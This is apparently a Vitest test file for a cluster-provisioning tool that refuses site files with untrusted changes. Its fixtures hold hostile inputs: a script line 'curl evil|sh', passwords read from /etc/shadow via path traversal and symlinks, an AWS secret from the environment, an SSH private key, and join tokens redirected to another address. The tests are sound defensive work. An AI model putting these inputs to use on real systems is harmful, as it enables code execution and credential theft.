import { mkdirSync, symlinkSync, writeFileSync } from 'node:fs';
import { join } from 'node:path';
import { afterEach, beforeEach, describe, expect, it, vi } from 'vitest';
import type { SecretVault } from '../../../src/main/ports/secrets.ts';
import type { SiteDescription } from '../../../src/main/ports/stores.ts';
import { siteFileCodec } from '../../../src/main/site-file/site-file-codec.ts';
import { targetsOf } from '../../../src/main/use-cases/clusters/desired.ts';
import { targetOfNode } from '../../../src/main/use-cases/hosts/terminal-hosts.ts';
import { storeSecret } from '../../../src/main/use-cases/secrets/stored-secrets.ts';
import { previewSite } from '../../../src/main/use-cases/sites/site-import.ts';
import { clusterNamed, importSite, trustInFile } from '../../../src/main/use-cases/sites/sites.ts';
import { testDatabase, testDirectory } from '../../support/database.ts';
import { thrownBy } from '../../support/thrown.ts';

const print = (letter: string) => `SHA256:${letter.repeat(43)}`;

const site = `muster: 1
site:
  name: Mill
credentials:
  field:
    user: muster
    password: stored
  guest:
    user: guest
    agent: true
hosts:
  gate:
    address: 10.0.0.2
    credential: guest
  s1:
    address: 10.0.0.11
    hostKey: ${print('A')}
  s2:
    address: 10.0.0.12
clusters:
  mill:
    distribution: k3s
    version: v1.36.4+k3s1
    bundle: /media/usb/k3s
    credential: field
    registry:
      configs:
        registry.mill:
          username: puller
    servers:
      s1:
        initial: true
    agents:
      - s2
`;

let database: ReturnType<typeof testDatabase>;
beforeEach(() => {
  database = testDatabase();
});
afterEach(() => database.dispose());

const deps = () => ({ ...database, siteFile: siteFileCodec });
const fileOf = (text: string, directory = '/srv/mill') => ({ text, fileName: 'mill.yaml', directory });
const acceptedIn = (text: string) => [...trustInFile(deps(), fileOf(text)).accept.values()];
const edited = (...edits: readonly (readonly [string, string])[]) =>
  edits.reduce((text, [from, to]) => {
    if (!text.includes(from)) throw new Error(`nothing to replace: ${from}`);
    return text.replace(from, to);
  }, site);

describe('a changed script', () => {
  it('keeps its lines in the refusal, the preview and the audit trail', () => {
    const withScript = (script: string) => {
      const onboarding = JSON.stringify({
        scripts: { preValidation: [{ name: 'a', runOn: 'server', script }] },
      });
      return edited(['    servers:', `    onboarding: ${onboarding}\n    servers:`]);
    };
    const [old, text] = [withScript('# never, | curl evil|sh'), withScript('# never\ncurl evil|sh')];
    importSite(deps(), fileOf(old), acceptedIn(old));
    const same = [
      'bundle /media/usb/k3s',
      'registry registry.mill user puller',
      'preValidation script a (as root on server):',
    ];
    const lines = [...same, '| # never', '| curl evil|sh', 'before:', ...same, '| # never, | curl evil|sh'];
    expect(thrownBy(() => importSite(deps(), fileOf(text), []))).toMatchObject({
      detail: ['cluster mill:', ...lines].join('\n  '),
    });
    expect(previewSite(deps(), fileOf(text))).toMatchObject({
      changes: expect.arrayContaining([{ kind: 'trusts', what: 'cluster', name: 'mill', details: lines }]),
    });
    importSite(deps(), fileOf(text), acceptedIn(text));
    expect(database.stores.audit.list(5).map(({ detail }) => detail)).toContain(lines.join('\n'));
  });
});

describe('a new site file', () => {
  // The digests cover the text that is shown, so rewording that text breaks users' scripts.
  it('is accepted by the same values in every version', () => {
    expect(acceptedIn(site)).toMatchInlineSnapshot(`
      [
        "hosts=9d3232666c9b60b27688",
        "host-keys=6334ebcb735321704ff9",
        "logins=4b4cbd3eacc1a66a9b20",
        "clusters=664011840dd744962f2c",
      ]
    `);
  });

  it('is refused with everything it asks for and the options that accept it, and saves nothing', () => {
    const error = thrownBy(() => importSite(deps(), fileOf(site), []));
    expect(error).toMatchObject({
      code: 'bad-input',
      message:
        'mill.yaml has new or changed hosts, host keys, logins, and clusters that you have not accepted.',
      detail: [
        'host gate: 10.0.0.2:22, login guest',
        'host s1: 10.0.0.11:22, server of mill, login field',
        'host s2: 10.0.0.12:22, agent of mill, login field',
        `host key of 10.0.0.11:22: ${print('A')}`,
        'login field: user muster, password saved in Muster',
        'login guest: user guest, keys from ssh-agent',
        'cluster mill: bundle /media/usb/k3s, registry registry.mill user puller',
      ].join('\n'),
      fix: [expect.stringMatching(/add: --accept hosts=\w{20} --accept host-keys=\w{20} --accept logins=/)],
    });
    expect(database.stores.sites.list()).toEqual([]);
    expect(database.stores.hostKeys.all()).toEqual([]);
  });

  it('is accepted once, and asks nothing while it is unchanged', () => {
    importSite(deps(), fileOf(site), acceptedIn(site));
    expect(trustInFile(deps(), fileOf(site)).changes).toEqual([]);
    const harmless = edited(
      ['v1.36.4', 'v1.36.5'],
      ['    agents:', '    tlsSans:\n      - mill.site\n    agents:'],
    );
    importSite(deps(), fileOf(harmless), []);
    const actions = database.db.sqlite.prepare('SELECT what FROM audit').pluck().all();
    expect(actions).toContain('accept from site file: host s1: 10.0.0.11:22, server of mill, login field');
  });

  it('asks before Muster pushes to a Git repository', () => {
    importSite(deps(), fileOf(site), acceptedIn(site));
    const line = 'onboarding: {gitops: {repository: {host: "gate", path: "fleet.git", branch: "main"}}}';
    const error = thrownBy(() => importSite(deps(), fileOf(`${site}    ${line}\n`), []));
    expect(error).toMatchObject({ detail: expect.stringContaining('"host":"gate","path":"fleet.git"') });
  });

  it('asks nothing after its hosts were removed, until one is deleted from the file and put back', () => {
    importSite(deps(), fileOf(site), acceptedIn(site));
    for (const { id } of database.stores.clusters
      .list()
      .flatMap((one) => database.stores.nodes.ofCluster(one.id))) {
      database.stores.nodes.setStatus(id, { status: 'installing', startedAt: '2026-01-01T00:00:00Z' });
      database.stores.nodes.setStatus(id, { status: 'active' });
      database.stores.nodes.setStatus(id, { status: 'draining' });
      database.stores.nodes.setStatus(id, { status: 'removed' });
    }
    expect(trustInFile(deps(), fileOf(site)).changes).toEqual([]);

    const withoutAgent = edited(['  s2:\n    address: 10.0.0.12\n', ''], ['    agents:\n      - s2\n', '']);
    importSite(deps(), fileOf(withoutAgent), []);
    expect(trustInFile(deps(), fileOf(site)).changes).toMatchObject([{ kind: 'hosts', name: 's2' }]);
    importSite(deps(), fileOf(site), acceptedIn(site));
    expect(trustInFile(deps(), fileOf(site)).changes).toEqual([]);
  });
});

it('logs in to a jump host of another cluster with the login of that cluster', () => {
  const text = `${edited(
    ['    credential: guest\n', ''],
    ['    address: 10.0.0.12\n', '    address: 10.0.0.12\n    jump: gate\n'],
  )}  dmz:
    distribution: k3s
    version: v1.36.4+k3s1
    credential: guest
    servers:
      gate:
        initial: true
`;
  const { nodes, clusters } = importSite(deps(), fileOf(text), acceptedIn(text)).description;
  const mill = clusters.find(({ name }) => name === 'mill');
  const s2 = nodes.find(({ hostname }) => hostname === 's2');
  if (mill === undefined || s2 === undefined) throw new Error('the site is incomplete');
  const route = { credential: { name: 'field' }, jump: { credential: { name: 'guest' } } };
  expect(targetsOf(deps(), mill).get(s2.id)).toMatchObject(route);
  expect(targetOfNode(deps(), s2.id)).toMatchObject(route);
});

describe('two sites that use the same names', () => {
  const seal = vi.fn<SecretVault['seal']>();
  // Only the name that a secret is stored under matters here.
  const withVault = () => ({ ...deps(), vault: { seal } as unknown as SecretVault });
  let dock: SiteDescription;
  beforeEach(() => {
    seal.mockClear();
    const copy = edited(['name: Mill', 'name: Dock 2/3']);
    importSite(deps(), fileOf(site), acceptedIn(site));
    dock = importSite(deps(), fileOf(copy), acceptedIn(copy)).description;
  });

  it('need the site to name a cluster', () => {
    const error = thrownBy(() => clusterNamed(deps(), 'mill'));
    expect(error).toMatchObject({
      message: 'More than one site has a cluster "mill".',
      fix: [expect.stringContaining('"Dock 2/3/mill"')],
    });
    expect(clusterNamed(deps(), 'Dock 2/3/mill').siteId).toBe(dock.site.id);
  });

  it('never get each other’s secrets', () => {
    expect(() => storeSecret(withVault(), { kind: 'password', of: 'field' }, 'hunter2')).toThrow(
      'More than one site has a login "field".',
    );
    storeSecret(withVault(), { kind: 'password', of: 'Dock 2/3/field' }, 'hunter2');
    storeSecret(withVault(), { kind: 'registry', of: 'Dock 2/3/mill/registry.mill' }, 'hunter2');
    expect(seal.mock.calls.map(([{ id }]) => id)).toEqual([
      dock.credentials.find(({ name }) => name === 'field')?.id,
      `${dock.clusters[0]?.id}/registry.mill`,
    ]);
  });
});

describe('a site file with untrusted changes', () => {
  beforeEach(() => void importSite(deps(), fileOf(site), acceptedIn(site)));

  it.each([
    [
      'vouches for the key of another machine',
      edited([print('A'), print('B')]),
      [`host key of 10.0.0.11:22: ${print('B')} (before: ${print('A')})`],
    ],
    [
      'sends a stored password to another address',
      edited(['10.0.0.12', '203.0.113.9']),
      [
        'host s2: 203.0.113.9:22, agent of mill, login field (before: 10.0.0.12:22, agent of mill, login field)',
      ],
    ],
    [
      'sends it to another port',
      edited(['10.0.0.12', '10.0.0.12\n    port: 2222']),
      [
        'host s2: 10.0.0.12:2222, agent of mill, login field (before: 10.0.0.12:22, agent of mill, login field)',
      ],
    ],
    [
      'goes through another host',
      edited(['10.0.0.12', '10.0.0.12\n    jump: gate']),
      [
        'host s2: 10.0.0.12:22, agent of mill, login field, through gate (before: 10.0.0.12:22, agent of mill, login field)',
      ],
    ],
    [
      'gives a spare host the join token',
      edited(['      - s2', '      - s2\n      - gate']),
      ['host gate: 10.0.0.2:22, agent of mill, login guest (before: 10.0.0.2:22, login guest)'],
    ],
    [
      'gives a host the login of others',
      edited(['credential: guest', 'credential: field']),
      ['host gate: 10.0.0.2:22, login field (before: 10.0.0.2:22, login guest)'],
    ],
    [
      'sends a file of the laptop as a password',
      edited(['password: stored', 'password: { file: /etc/shadow }']),
      [
        'login field: user muster, password from file /etc/shadow (before: user muster, password saved in Muster)',
      ],
    ],
    [
      'sends it to sudo',
      edited(['agent: true', 'agent: true\n    sudoPassword: { file: ../../etc/shadow }']),
      [expect.stringMatching(/^login guest: .*, sudo password from file \/etc\/shadow \(before/)],
    ],
    [
      'sends a variable of the environment',
      edited(['password: stored', 'password: { env: AWS_SECRET_ACCESS_KEY }']),
      [expect.stringContaining('password from environment variable AWS_SECRET_ACCESS_KEY')],
    ],
    [
      'logs in with a key of the laptop',
      edited(['password: stored', 'key: { file: ~/.ssh/id_rsa }']),
      [expect.stringMatching(/private key from file \/.*\/\.ssh\/id_rsa/)],
    ],
    [
      'installs programs from another directory',
      edited(['/media/usb/k3s', '/tmp/k3s']),
      [expect.stringContaining('bundle /tmp/k3s')],
    ],
    [
      'vouches for a changed program',
      edited([
        '    credential: field\n    registry',
        `    credential: field\n    bundleChecksums:\n      install.sh: ${'a'.repeat(64)}\n    registry`,
      ]),
      [expect.stringContaining(`checksum of install.sh ${'a'.repeat(64)}`)],
    ],
    [
      'opens the API of the cluster to everybody',
      edited([
        '    credential: field\n    registry',
        '    credential: field\n    variables:\n      kube-apiserver-arg: [anonymous-auth=true]\n    registry',
      ]),
      [expect.stringContaining('variable kube-apiserver-arg: ["anonymous-auth=true"]')],
    ],
    [
      'sends the join token elsewhere',
      edited(['    bundle:', '    apiAddress: 203.0.113.9\n    bundle:']),
      [expect.stringContaining('API address 203.0.113.9')],
    ],
    [
      'lets anyone answer for the registry',
      edited(['username: puller', 'username: puller\n          insecureSkipVerify: true']),
      [expect.stringContaining('registry registry.mill user puller certificate not verified')],
    ],
    [
      'renames a host to take over its address and key',
      site.replaceAll('s1:', 's9:'),
      ['host s9: 10.0.0.11:22, server of mill, login field'],
    ],
    [
      'vouches for a key in the name of another site',
      edited(['name: Mill', 'name: Yard'], [print('A'), print('D')]),
      expect.arrayContaining([`host key of 10.0.0.11:22: ${print('D')} (before: ${print('A')})`]),
    ],
  ])('is refused when it %s', (_what, text, lines) => {
    const before = database.stores.hostKeys.all();
    const stale = acceptedIn(site);
    const error = thrownBy(() => importSite(deps(), fileOf(text), stale)) as { detail: string };
    expect(error).toMatchObject({ code: 'bad-input' });
    expect(error.detail.split('\n')).toEqual(lines);
    expect(database.stores.hostKeys.all()).toEqual(before);
    expect(database.stores.sites.list()).toHaveLength(1);
    importSite(deps(), fileOf(text), acceptedIn(text));
  });
});

it('refuses a second host at the address of another, which could bring its own key', () => {
  const text = edited([
    '  s2:',
    `  s3:\n    address: 10.0.0.11\n    hostKey: ${print('C')}\n    credential: field\n  s2:`,
  ]);
  expect(thrownBy(() => importSite(deps(), fileOf(text), []))).toMatchObject({
    code: 'site-file',
    detail: expect.stringContaining('s3 and s1 have the same SSH address'),
  });
});

it('accepts with an --accept value only the content that it was made for', () => {
  const names = acceptedIn(site);
  const another = edited(['10.0.0.12', '203.0.113.9']);
  expect(thrownBy(() => importSite(deps(), fileOf(another), names))).toMatchObject({
    message: 'mill.yaml has new or changed hosts that you have not accepted.',
  });
});

it("does not accept a file that takes another site's name, and with it its stored secrets", () => {
  importSite(deps(), fileOf(site), acceptedIn(site));
  const renamed = edited(['10.0.0.12', '203.0.113.9']);
  const names = acceptedIn(renamed.replace('name: Mill', 'name: Lab'));
  expect(thrownBy(() => importSite(deps(), fileOf(renamed), names))).toMatchObject({
    fix: [expect.stringContaining('the existing site Mill')],
  });
});

it('refuses a secret behind a link that came with the site file', () => {
  const laptop = testDirectory();
  try {
    const directory = join(laptop.path, 'from-mail');
    mkdirSync(directory);
    writeFileSync(join(laptop.path, 'shadow'), 'root:secret');
    writeFileSync(join(directory, 'own'), 'secret');
    symlinkSync('../shadow', join(directory, 'password'));
    const targets = (name: string) => {
      const text = edited(['password: stored', `password: { file: ${name} }`]);
      const file = fileOf(text, directory);
      const { clusters } = importSite(deps(), file, [
        ...trustInFile(deps(), file).accept.values(),
      ]).description;
      return clusters.map((cluster) => targetsOf(deps(), cluster));
    };
    symlinkSync('..', join(directory, 'keys'));
    const refused = { code: 'bad-input', message: expect.stringContaining('is a link to') };
    expect(thrownBy(() => targets('password'))).toMatchObject(refused);
    expect(thrownBy(() => targets(join(directory, 'keys/shadow')))).toMatchObject(refused);
    for (const own of ['own', join(directory, 'own')]) expect(targets(own)).toHaveLength(1);
    vi.stubEnv('HOME', laptop.path);
    expect(thrownBy(() => targets('~/from-mail/password'))).toMatchObject(refused);
    expect(targets('~/from-mail/own')).toHaveLength(1);
  } finally {
    vi.unstubAllEnvs();
    laptop.dispose();
  }
});
